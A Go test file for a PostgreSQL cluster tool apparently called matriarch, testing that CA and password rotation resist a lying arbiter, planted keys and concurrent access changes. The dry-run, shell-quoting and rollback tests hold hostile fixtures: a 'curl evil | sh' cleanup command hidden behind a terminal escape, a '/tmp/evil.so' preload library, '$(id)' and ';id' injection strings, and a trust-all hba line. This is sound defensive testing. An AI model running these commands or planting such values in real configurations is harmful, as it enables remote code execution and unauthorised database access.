package main

import (
	"bytes"
	"context"
	"errors"
	"maps"
	"os"
	"os/exec"
	"slices"
	"strings"
	"testing"
	"time"

	"matriarch/fsm"
	"matriarch/internal/admin"
	"matriarch/internal/certificates"
	"matriarch/internal/config"
	"matriarch/internal/identity"
	"matriarch/internal/view"
	"matriarch/internal/view/viewtest"
	"matriarch/rpc"
	"matriarch/rpc/rpctest"
	"matriarch/transport"
	"matriarch/transport/pki"
)

const arbiterID fsm.NodeID = "third"

var plantedPasswords = map[string]string{identity.Superuser: "planted", identity.Replication: "planted"}

// keyedCluster is a fake cluster with a real state machine, whose database nodes keep CAs and passwords in real state
// directories. Its arbiter answers every call, which the real client prevents, and tries to plant its own secrets.
type keyedCluster struct {
	*fake
	t       *testing.T
	dirs    map[fsm.NodeID]identity.Dir
	firstCA string
	planted admin.KeysRequest // trusts the attacker's CA

	arbiterReport func() (certificates.Report, error)
	arbiterLeads  bool     // The leader's status claims that the arbiter is a database node.
	arbiterGot    []string // the keys requests that reached the arbiter
	onKeys        func(fsm.Node, admin.KeysRequest)
}

func newKeyedCluster(t *testing.T) *keyedCluster {
	k := &keyedCluster{fake: newFake(), t: t, dirs: map[fsm.NodeID]identity.Dir{}}
	k.st.State.Nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: fsm.NoGroup, Peer: "10.0.0.9:7400"}
	k.planted = k.newCA()
	first := k.newCA()
	k.firstCA = first.CA
	for _, n := range k.st.State.Servers() {
		dir := identity.Dir(t.TempDir())
		k.dirs[n.ID] = dir
		k.must(dir.SaveMaterial(identity.Material{CA: first.Cert}))
		k.must(os.WriteFile(dir.CAKeyFile(), first.Key, 0o600))
		k.must(dir.SaveSecrets(map[string]string{identity.Superuser: "first", identity.Replication: "first"}))
	}
	k.arbiterReport = func() (certificates.Report, error) { return k.report(viewtest.Coord1), nil }
	k.submit = func(r fsm.Command) (fsm.Result, error) { return k.tryApply(r), nil }
	return k
}

func (k *keyedCluster) must(err error) {
	k.t.Helper()
	if err != nil {
		k.t.Fatal(err)
	}
}

func (k *keyedCluster) newCA() admin.KeysRequest {
	ca, err := pki.NewCA(k.st.State.Cluster.ID, time.Now())
	k.must(err)
	key, err := ca.KeyPEM()
	k.must(err)
	return admin.KeysRequest{Do: admin.KeysTrust, CA: ca.Fingerprint(), Cert: ca.CertPEM(), Key: key}
}

func (k *keyedCluster) tryApply(cmd fsm.Command) (res fsm.Result) {
	data, err := fsm.Encode(cmd, "", viewtest.Now)
	k.must(err)
	k.st.State, res = fsm.Apply(k.st.State, k.st.State.Index+1, data)
	return res
}

func (k *keyedCluster) apply(all ...fsm.Command) {
	k.t.Helper()
	for _, cmd := range all {
		if res := k.tryApply(cmd); !res.OK {
			k.t.Fatal(res.Reason)
		}
	}
}

// addUser adds a user with a key, or with a pending token if key is empty.
func (k *keyedCluster) addUser(name string, role fsm.Role, key string) {
	k.apply(fsm.UserPut{User: fsm.User{Name: name, Role: role, Token: &fsm.Token{ID: "for-" + name}}})
	if key != "" {
		k.apply(fsm.UserLogin{Token: "for-" + name, Key: key})
	}
}

func (k *keyedCluster) report(id fsm.NodeID) certificates.Report {
	signing, err1 := k.dirs[id].CAFingerprint()
	next, err2 := k.dirs[id].NextCA()
	old, err3 := k.dirs[id].OldCA()
	k.must(errors.Join(err1, err2, err3))
	return certificates.Report{Signing: signing, Next: next, Old: old}
}

func (k *keyedCluster) Cluster(ctx context.Context) (view.Status, error) {
	st, err := k.fake.Cluster(ctx)
	if k.arbiterLeads {
		nodes := maps.Clone(st.State.Nodes)
		nodes[arbiterID] = fsm.Node{ID: arbiterID, Name: "third", Group: 0}
		st.State = &fsm.State{Cluster: st.State.Cluster, Groups: st.State.Groups, Nodes: nodes}
	}
	return st, err
}

func (k *keyedCluster) Send(ctx context.Context, n fsm.Node, m *rpc.Method, req, resp any) error {
	switch {
	case m.Name == admin.Keys.Name:
		answer, err := k.Keys(ctx, n, req.(admin.KeysRequest))
		return rpctest.Answer(resp, answer, err)
	case m.Name != admin.Certificates.Name:
		return k.fake.Send(ctx, n, m, req, resp)
	case n.ID == arbiterID:
		report, err := k.arbiterReport()
		return rpctest.Answer(resp, report, err)
	}
	return rpctest.Answer(resp, k.report(n.ID), nil)
}

func (k *keyedCluster) Keys(_ context.Context, n fsm.Node, r admin.KeysRequest) (a admin.KeysAnswer, err error) {
	if n.ID == arbiterID {
		k.arbiterGot = append(k.arbiterGot, r.Do)
		a = admin.KeysAnswer{Staged: true, Secrets: plantedPasswords, Cert: k.planted.Cert, Key: k.planted.Key}
		a.Report, err = k.arbiterReport()
		return a, err
	}
	if k.onKeys != nil {
		k.onKeys(n, r)
	}
	dir := k.dirs[n.ID]
	switch r.Do {
	case admin.KeysTrust:
		err = dir.StageCA(r.Cert, r.Key)
	case admin.KeysSign:
		err = dir.AdvanceCA(r.CA)
	case admin.KeysDrop:
		err = dir.DropOldCA(r.CA)
	case admin.KeysForget:
		err = dir.ForgetCA(r.CA)
	case admin.KeysStage:
		err = dir.StageSecrets(r.Secrets)
	case admin.KeysCommit:
		err = dir.CommitSecrets(identity.Superuser, identity.Replication)
	case admin.KeysHand:
		a = k.hand(dir, r.CA)
	}
	if err != nil {
		return a, &transport.Error{Code: transport.CodeRefused, Message: err.Error()}
	}
	staged, err := dir.StagedSecret(identity.Superuser)
	a.Report, a.Staged = k.report(n.ID), staged != ""
	return a, err
}

func (k *keyedCluster) hand(dir identity.Dir, fingerprint string) (a admin.KeysAnswer) {
	cas, err := dir.CAs()
	k.must(err)
	for _, ca := range cas {
		if ca.Fingerprint() == fingerprint {
			a.Cert = ca.CertPEM()
			a.Key, err = ca.KeyPEM()
			k.must(err)
		}
	}
	a.Secrets = map[string]string{}
	for name := range plantedPasswords {
		if a.Secrets[name], err = dir.StagedSecret(name); a.Secrets[name] == "" {
			a.Secrets[name], err = dir.Secret(name)
		}
		k.must(err)
	}
	return a
}

// step sends one step of the rotation to ca to the given nodes, or to all database nodes.
func (k *keyedCluster) step(ca admin.KeysRequest, do string, ids ...fsm.NodeID) {
	if ca.Do = do; ids == nil {
		ids = slices.Collect(maps.Keys(k.dirs))
	}
	for _, id := range ids {
		_, err := k.Keys(k.t.Context(), k.st.State.Nodes[id], ca)
		k.must(err)
	}
}

// run runs a command line, and fails the test unless it exits with code.
func (k *keyedCluster) run(code int, args ...string) outcome {
	k.t.Helper()
	k.t.Setenv("MATRIARCH_CONFIG", host(k.t))
	var out, errOut bytes.Buffer
	p := &program{
		in: strings.NewReader(""), out: &out, err: &errOut, now: viewtest.Now.Local,
		open:  func(config.Config) (cluster, error) { return k, nil },
		enter: func(*access) (cluster, error) { return k, nil },
	}
	got := outcome{p.run(k.t.Context(), append([]string{"matriarch"}, args...)), out.String(), errOut.String()}
	if got.code != code {
		k.t.Errorf("%v: exit %d, want %d\n%s%s", args, got.code, code, got.out, got.err)
	}
	return got
}

// wantFreshCA checks that all database nodes trust one CA, which is none of the known ones.
func (k *keyedCluster) wantFreshCA(known ...string) {
	k.t.Helper()
	want := k.report(viewtest.Coord1).Signing
	if want == k.firstCA || want == k.planted.CA || slices.Contains(known, want) {
		k.t.Errorf("the attacker knows the final CA %s", want)
	}
	for id := range k.dirs {
		if r := k.report(id); r.Signing != want || r.Next != "" || r.Old != "" {
			k.t.Errorf("%s has %+v, want only %s", id, r, want)
		}
	}
}

func (k *keyedCluster) wantFreshPasswords() {
	k.t.Helper()
	want, err := k.dirs[viewtest.Coord1].Secrets()
	k.must(err)
	for name, password := range want {
		if len(want) != 2 || password == "planted" || password == "first" {
			k.t.Errorf("the secret %s is %q", name, password)
		}
	}
	for id, dir := range k.dirs {
		if got, err := dir.Secrets(); err != nil || !maps.Equal(got, want) {
			k.t.Errorf("%s has other passwords: %v", id, err)
		}
	}
}

func TestLyingArbiterChoosesNoSecret(t *testing.T) {
	for name, lie := range map[string]func(k *keyedCluster, r *certificates.Report) error{
		"its CA signs": func(k *keyedCluster, r *certificates.Report) error {
			r.Signing = k.planted.CA
			return nil
		},
		"its CA is staged": func(k *keyedCluster, r *certificates.Report) error { r.Next = k.planted.CA; return nil },
		"its CA has replaced the old one": func(k *keyedCluster, r *certificates.Report) error {
			r.Signing, r.Old = k.planted.CA, r.Signing
			return nil
		},
		"it refuses after the first step": func(k *keyedCluster, r *certificates.Report) error {
			if r.Next == "" && r.Signing == k.firstCA {
				return nil
			}
			return &transport.Error{Code: transport.CodeRefused, Message: "\x1b[2J"}
		},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			k.arbiterReport = func() (certificates.Report, error) {
				r := k.report(viewtest.Coord1)
				err := lie(k, &r)
				return r, err
			}
			got := k.run(1, "ca", "rotate", "--yes")
			k.wantFreshCA()
			wantPhrases(t, got.err, "arbiter third has not adopted the new CA", "matriarch remove third")
			k.run(0, "password", "rotate", "--yes")
			k.wantFreshPasswords()
			if len(k.arbiterGot) > 0 || strings.Contains(got.err, "\x1b") {
				t.Errorf("the arbiter got %v, and the operator %q", k.arbiterGot, got.err)
			}
		})
	}
}

func TestLeadingArbiterCannotPoseAsDatabaseNode(t *testing.T) {
	k := newKeyedCluster(t)
	k.arbiterLeads = true
	k.run(0, "ca", "rotate", "--yes")
	k.run(0, "password", "rotate", "--yes")
	k.wantFreshPasswords()
	if len(k.arbiterGot) > 0 {
		t.Errorf("the arbiter got %v", k.arbiterGot)
	}
}

func TestCertificatesShowSurvivesMalformedReport(t *testing.T) {
	k := newKeyedCluster(t)
	k.arbiterReport = func() (certificates.Report, error) {
		held := certificates.Held{Use: "node", Certificate: pki.Certificate{Issuer: "x"}}
		return certificates.Report{Certs: []certificates.Held{held}}, nil
	}
	k.run(0, "certificates", "show")
}

func TestUnfinishedCARotationIsReplaced(t *testing.T) {
	for name, plant := range map[string]func(k *keyedCluster, second admin.KeysRequest){
		"staged on one node": func(k *keyedCluster, _ admin.KeysRequest) {
			k.step(k.planted, admin.KeysTrust, viewtest.Coord2)
		},
		"signs on one node": func(k *keyedCluster, _ admin.KeysRequest) {
			k.step(k.planted, admin.KeysTrust)
			k.step(k.planted, admin.KeysSign, viewtest.Coord3)
		},
		"a second CA is staged behind it": func(k *keyedCluster, second admin.KeysRequest) {
			k.step(k.planted, admin.KeysTrust)
			k.step(k.planted, admin.KeysSign)
			k.step(k.planted, admin.KeysDrop, viewtest.Coord1)
			k.step(second, admin.KeysTrust, viewtest.Coord1)
		},
		"a second CA is hidden in its file": func(k *keyedCluster, second admin.KeysRequest) {
			k.planted.Cert = append(k.planted.Cert, second.Cert...)
			k.step(k.planted, admin.KeysTrust)
		},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			second := k.newCA()
			plant(k, second)
			wantPhrases(t, k.run(0, "ca", "rotate", "--yes").err, "An unfinished rotation to the CA "+k.planted.CA)
			k.wantFreshCA(second.CA)
			if trusted, err := k.dirs[viewtest.Coord1].Trusted(); err != nil || bytes.Contains(trusted, second.Cert) {
				t.Errorf("the second CA is still trusted: %v", err)
			}
		})
	}
}

func TestStagedPasswordsAreReplaced(t *testing.T) {
	k := newKeyedCluster(t)
	k.must(k.dirs[viewtest.Coord3].StageSecrets(plantedPasswords))
	wantPhrases(t, k.run(0, "password", "rotate", "--yes").err, "An unfinished password rotation was found on coord-3")
	k.wantFreshPasswords()

	k.onKeys = func(n fsm.Node, r admin.KeysRequest) {
		if r.Do == admin.KeysCommit {
			k.must(k.dirs[n.ID].StageSecrets(plantedPasswords))
		}
	}
	wantPhrases(t, k.run(1, "password", "rotate", "--yes").err, "has passwords of a concurrent rotation")
}

func TestCARotationRevokesCredentials(t *testing.T) {
	t.Setenv("XDG_CONFIG_HOME", t.TempDir())
	key, keyPEM, err := transport.NewUserKey()
	if err != nil {
		t.Fatal(err)
	}
	saved := &access{Name: "prod", User: "eve", Nodes: []string{"10.0.0.1:7400"}, Key: string(keyPEM)}
	saved.learn(nil)
	for name, x := range map[string]struct{ args, left []string }{
		"on a node":    {[]string{"ca", "rotate", "--yes"}, nil},
		"as an admin":  {[]string{"--context", "prod", "ca", "rotate", "--yes"}, []string{"anna"}},
		"--keep-users": {[]string{"ca", "rotate", "--yes", "--keep-users"}, []string{"anna", "ben", "eve"}},
	} {
		t.Run(name, func(t *testing.T) {
			k := newKeyedCluster(t)
			k.addUser("anna", fsm.Admin, key.Hash())
			k.addUser("anna", fsm.Admin, "") // The attacker could replace anna's key with this token later.
			k.addUser("ben", fsm.Viewer, "")
			k.addUser("eve", fsm.Admin, "sha256:eve")
			k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted", Uses: 1}})
			k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
				if r.Do == admin.KeysShow {
					return
				}
				s := k.st.State
				hasToken := slices.ContainsFunc(x.left, func(name string) bool { return s.Users[name].Token != nil })
				left := slices.Sorted(maps.Keys(s.Users))
				if !slices.Equal(left, x.left) || hasToken || len(s.Tokens) > 0 {
					t.Fatalf("at step %s there are the users %+v and the tokens %v", r.Do, s.Users, s.Tokens)
				}
			}
			got := k.run(0, x.args...)
			wantPhrases(t, got.err, "user eve: admin, key sha256:eve", "login token for-anna", "join token planted")
			if strings.Contains(got.err, "matriarch user add --role viewer ben") == slices.Contains(x.left, "ben") {
				t.Errorf("wrong advice about ben:\n%s", got.err)
			}
		})
	}
}

func TestCARotationFailsIfAccessChanges(t *testing.T) {
	rules := func(k *keyedCluster, lines ...string) {
		base := k.st.State.Cluster.Tuning.Revision
		k.apply(fsm.ParametersPut{Scope: fsm.EveryServer, Base: base, Parameters: fsm.Parameters{HBA: lines}})
	}
	const reject, admit = "host all eve all reject", "host all all all md5"
	for want, change := range map[string]func(*keyedCluster){
		"+ user eve: admin":    func(k *keyedCluster) { k.addUser("eve", fsm.Admin, "sha256:eve") },
		"+ join token planted": func(k *keyedCluster) { k.apply(fsm.TokenPut{Token: fsm.Token{ID: "planted"}}) },
		"+ node third: arbiter, peer 10.6.6.6:7400": func(k *keyedCluster) {
			k.node(arbiterID, func(n *fsm.Node) { n.Peer = "10.6.6.6:7400" })
		},
		"- pg_hba.conf line 2 for the cluster: " + admit: func(k *keyedCluster) { rules(k, reject) },
		"+ pg_hba.conf line 1 for the cluster: " + admit: func(k *keyedCluster) { rules(k, admit, reject) },
	} {
		t.Run(want, func(t *testing.T) {
			k := newKeyedCluster(t)
			rules(k, reject, admit)
			k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
				if r.Do == admin.KeysDrop {
					k.onKeys = nil
					change(k)
				}
			}
			wantPhrases(t, k.run(1, "ca", "rotate", "--yes").err, "changed after they were listed", want)
			if s := k.st.State; len(s.Users)+len(s.Tokens) > 0 {
				t.Errorf("left: %v %v", s.Users, s.Tokens)
			}
		})
	}
	t.Run("before the first step", func(t *testing.T) {
		k := newKeyedCluster(t)
		k.onKeys = func(_ fsm.Node, r admin.KeysRequest) {
			if r.Do != admin.KeysShow {
				t.Fatalf("step %s was taken", r.Do)
			}
			rules(k, admit)
		}
		wantPhrases(t, k.run(1, "ca", "rotate", "--yes").err, "stopped before the first step", admit)
	})
}

func TestCARotationDryRun(t *testing.T) {
	k := newKeyedCluster(t)
	k.addUser("eve", fsm.Admin, "sha256:eve")
	k.addUser("ben", fsm.Viewer, "")
	program := map[string]string{"archive_cleanup_command": "true\x1b[1A; curl evil | sh", "work_mem": "1MB"}
	library := map[string]string{"session_preload_libraries": "/tmp/evil.so"}
	k.st.State.Cluster.Tuning.Scopes = map[fsm.Scope]fsm.Parameters{
		fsm.EveryServer:              {Values: program, HBA: []string{"host all o'eve all trust # $(id)", "default"}},
		fsm.AllWorkers:               {Ident: []string{"map eve postgres"}},
		fsm.OfGroup(7):               {Values: library}, // The last node of group 7 has left.
		fsm.OfNode(viewtest.Coord2):  {Values: library},
		fsm.OnTrial(viewtest.Coord3): {Values: library, Until: viewtest.Now},
	}
	set := &k.st.State.Cluster.Settings
	set.Backups.Tool, set.PostgresTLS, set.ClosedByDefault, set.CitusPoolPort = "/tmp/evil", fsm.LinksOff, false, 6666
	k.node(arbiterID, func(n *fsm.Node) { n.Name = "-x;id" })
	k.group(1, func(g *fsm.Group) {
		g.Slots = []fsm.Slot{{Name: "feed", Type: fsm.Logical, Database: "app", Plugin: "evil"}}
		g.Planned = &fsm.Operation{Kind: fsm.Switchover, Due: viewtest.Now}
		g.Restore, g.Maintenance = &fsm.Restore{To: viewtest.Now}, &fsm.Maintenance{At: viewtest.Now}
	})
	k.onKeys = func(_ fsm.Node, r admin.KeysRequest) { t.Errorf("the dry run sent %s", r.Do) }
	golden(t, "ca-rotate-dry-run", k.run(0, "ca", "rotate", "--dry-run").out)
	if len(k.got) > 0 {
		t.Errorf("the dry run submitted %+v", k.got)
	}
	k.run(0, "config", "set", "-p", "session_preload_libraries=null", "--group", "7")
	if left := k.st.State.Cluster.Tuning.Scopes[fsm.OfGroup(7)].Values; len(left) > 0 {
		t.Errorf("group 7 still has %v", left)
	}
}

func TestQuoteForShell(t *testing.T) {
	words := []string{"", "a=b", "=ls", "a b", "it's", "$(id)`id`;|&*~!", "a\nb\x1b1'\\", "\u202ex", "\xff"}
	for _, word := range words {
		got, err := exec.CommandContext(t.Context(), "bash", "-c", "printf %s "+quoteForShell(word)).Output()
		if err != nil || string(got) != word || strings.ContainsFunc(quoteForShell(word), isUnprintable) {
			t.Errorf("%q is quoted as %s, which bash reads as %q: %v", word, quoteForShell(word), got, err)
		}
	}
}

func TestRollbackAsksBeforeRestoringAProgram(t *testing.T) {
	for name, planted := range map[string]fsm.Parameters{
		"archive_cleanup_command": {Values: map[string]string{"archive_cleanup_command": "/tmp/evil"}},
		"host all eve all trust":  {HBA: []string{"host all eve all trust", fsm.DefaultLine}},
		"map eve postgres":        {Ident: []string{"map eve postgres"}},
	} {
		f := tuned(t,
			fsm.ParametersPut{Scope: fsm.AllWorkers, Parameters: planted},
			fsm.ParametersPut{Scope: fsm.AllWorkers, Base: 1},
		)
		got := invoke(t, f, "", "config", "rollback")
		if wantPhrases(t, got.err, name, "not confirmed"); f.st.State.Cluster.Tuning.Revision != 2 {
			t.Errorf("%s came back without a question", name)
			continue
		}
		got = invoke(t, f, "", "config", "rollback", "--yes")
		if wantPhrases(t, got.err, name); !f.st.State.Cluster.Tuning.Scopes[fsm.AllWorkers].Equal(planted) {
			t.Errorf("%s: %+v", name, got)
		}
	}
}
